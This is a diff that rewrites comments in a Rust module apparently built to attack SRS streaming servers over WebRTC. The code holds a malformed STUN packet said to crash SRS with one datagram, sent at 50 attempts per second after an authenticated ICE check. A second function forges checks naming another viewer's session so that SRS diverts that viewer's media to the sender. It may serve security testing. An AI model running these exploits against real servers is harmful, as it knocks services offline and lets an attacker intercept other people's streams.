@@ -1,4 +1,4 @@
-//! Attacks of somebody who watches by WebRTC: the relay knows his address, and passes on what comes from there.
+//! Attacks by an authenticated WebRTC viewer, whose address the edge has validated.
 
 use super::attack::{Done, Target, connect, source};
 use proto::wire::stun::{Class, IntegrityKey, Writer, kind};
@@ -7,23 +7,23 @@ use std::{io, sync::Arc, time::Duration};
 use tokio::{io::AsyncWriteExt as _, net::UdpSocket, time::Interval};
 use tokio_util::sync::CancellationToken;
 
-/// Tries a second. One was enough to end an SRS node.
+/// Attempts per second. A single one crashes SRS.
 const PER_SECOND: u32 = 50;
-/// STUN to SRS, which looks at the first byte alone, with an attribute whose padding is missing.
+/// SRS takes this for STUN, because it checks only the first byte. The attribute lacks its padding.
 const SHORT_STUN: [u8; 25] = [0, 1, 0, 5, 0, 0, 0, 0, 0, 0, 0, 0, 0, 0, 0, 0, 0, 0, 0, 0, 0, 2, 0, 1, 0];
-/// What SRS wants of a viewer, and nothing more.
+/// The minimal offer that SRS accepts from a viewer.
 const OFFER: &str = include_str!("viewer.sdp");
 
-/// What is sent behind a signed check.
+/// What is sent after an authenticated ICE check.
 #[derive(Debug, Clone, Copy)]
 pub(super) enum Behind {
     /// [`SHORT_STUN`].
     ShortStun,
-    /// The same, joined to media of its length, as one datagram to whoever looks at the first only.
+    /// The same, coalesced with a media packet of equal length, for a receiver that checks only the first datagram.
     Joined,
 }
 
-/// A session that is watched by nobody.
+/// A WHEP session whose media is not read.
 struct Viewer {
     /// The USERNAME of its checks.
     name: String,
@@ -45,7 +45,7 @@ impl Viewer {
         Ok(Self { name, key: IntegrityKey::new(&value(&answer, "a=ice-pwd:")?) })
     }
 
-    /// A check that is signed as it should be, with one more USERNAME or none.
+    /// An authenticated ICE check, optionally with a second USERNAME.
     fn check(&self, another: Option<&str>) -> Vec<u8> {
         let mut bytes = Vec::new();
         let writer =
@@ -56,7 +56,7 @@ impl Viewer {
     }
 }
 
-/// Sends a check by UDP, and something else behind it from the address that it proved.
+/// Sends an ICE check by UDP, and then the payload from the validated address.
 pub(super) async fn by_udp(target: Target, behind: Behind, done: Arc<Done>, stop: CancellationToken) -> io::Result<()> {
     let check = Viewer::open(&target).await?.check(None);
     let socket = UdpSocket::bind(source(0)).await?;
@@ -91,7 +91,7 @@ pub(super) async fn by_tcp(target: Target, done: Arc<Done>, stop: CancellationTo
     Ok(())
 }
 
-/// Sends checks that are signed for one's own session and also name that of the viewer beside: SRS would send his media here.
+/// Sends authenticated checks that also name another viewer's session. SRS would divert that viewer's media here.
 pub(super) async fn two_names(target: Target, done: Arc<Done>, stop: CancellationToken) -> io::Result<()> {
     let check = Viewer::open(&target).await?.check(Some(&target.viewer));
     let socket = UdpSocket::bind(source(0)).await?;
@@ -107,7 +107,7 @@ fn ticks() -> Interval {
     tokio::time::interval(Duration::from_secs(1) / PER_SECOND)
 }
 
-/// False: it is over.
+/// Waits for the next tick. Returns false once stopped.
 async fn next(ticks: &mut Interval, stop: &CancellationToken) -> bool {
     tokio::select! {
         () = stop.cancelled() => false,
